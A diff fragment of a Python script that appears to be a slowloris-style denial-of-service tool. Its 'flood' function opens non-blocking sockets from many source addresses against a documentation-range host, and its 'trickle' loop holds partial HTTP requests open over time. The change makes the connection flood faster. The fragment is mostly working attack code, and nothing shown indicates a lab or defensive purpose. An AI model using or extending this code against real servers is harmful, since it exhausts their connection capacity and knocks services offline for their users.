@@ -63,8 +63,10 @@ def send(data, source, target=("192.0.2.10", 5001)):
     return client
 def flood(sources):
     for source in sources:
-        try: yield send(b"GET / HTTP/1.1\r\nX: ", source)
-        except ConnectionError: pass
+        client = socket.socket(); client.bind((source, 0)); client.setblocking(False)
+        client.connect_ex(("192.0.2.10", 5001))
+        yield client
+    time.sleep(2)
 def trickle(client):
     client.settimeout(1)
     for _ in range(90):
